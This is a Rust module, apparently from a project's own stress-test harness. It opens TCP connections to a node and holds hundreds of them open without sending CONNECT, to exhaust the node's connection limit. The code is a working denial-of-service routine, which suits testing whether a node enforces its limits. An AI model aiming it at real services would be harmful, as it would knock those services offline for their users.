//! An attack that opens sockets and holds them without ever sending CONNECT.

use std::collections::VecDeque;
use std::net::SocketAddr;
use std::sync::Arc;
use std::sync::atomic::AtomicU64;

use anyhow::Result;
use tokio::net::TcpStream;

/// The number of sockets that each attacker holds. Together the attackers exceed a node's limit on connections without CONNECT.
const HELD: usize = 600;

pub(super) async fn run(at: SocketAddr, tries: Arc<AtomicU64>) -> Result<()> {
    let mut held = VecDeque::new();
    loop {
        for _ in 0..10 {
            // Ignore failures: the node is expected to refuse some of these connections.
            held.extend(TcpStream::connect(at).await.ok());
        }
        while held.len() > HELD {
            held.pop_front();
        }
        super::again(&tries).await;
    }
}
